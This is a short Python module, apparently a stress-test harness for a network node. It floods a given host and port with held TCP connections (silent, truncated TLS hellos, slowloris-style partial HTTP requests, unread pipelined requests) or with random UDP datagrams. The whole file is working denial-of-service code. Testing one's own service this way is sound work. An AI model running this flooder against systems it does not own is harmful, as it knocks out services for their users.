"""Floods a port with connections or datagrams until it is killed: `python -m check.attack.flood KIND HOST:PORT`."""

import collections
import contextlib
import os
import resource
import socket
import ssl
import sys
import time
from collections.abc import Callable

from check.attack.wire import Address

HELD = 4000


def client_hello() -> bytes:
    said = ssl.MemoryBIO()
    with contextlib.suppress(ssl.SSLWantReadError):
        ssl.create_default_context().wrap_bio(ssl.MemoryBIO(), said, server_hostname="treadle").do_handshake()
    return said.read()


OPENINGS: dict[str, Callable[[], bytes]] = {
    "silent": bytes,
    "half a hello": lambda: client_hello()[:-1],
    "hello": client_hello,
    "half a request": lambda: b"GET /metrics HTTP/1.1\r\nPadding: ",
    "unread answers": lambda: b"GET /metrics HTTP/1.1\r\n\r\n" * 500,
}


def connections(target: Address, opening: bytes) -> None:
    """Opens connections as fast as it can, sends `opening` on each, and keeps the newest ones open."""
    resource.setrlimit(resource.RLIMIT_NOFILE, (2 * HELD, 2 * HELD))
    held: collections.deque[socket.socket] = collections.deque()
    while True:
        try:
            held.append(socket.create_connection(target, timeout=0.05))
            held[-1].send(opening)
        except OSError:
            time.sleep(0.001)
        if len(held) > HELD:
            held.popleft().close()


def datagrams(target: Address) -> None:
    """Sends random datagrams of a heartbeat's length, so that the node has to verify each one."""
    sender, noise = socket.socket(type=socket.SOCK_DGRAM), os.urandom(64)
    while True:
        sender.sendto(noise, target)


if __name__ == "__main__":
    kind, (host, port) = sys.argv[1], sys.argv[2].split(":")
    if kind == "datagrams":
        datagrams((host, int(port)))
    connections((host, int(port)), OPENINGS[kind]())
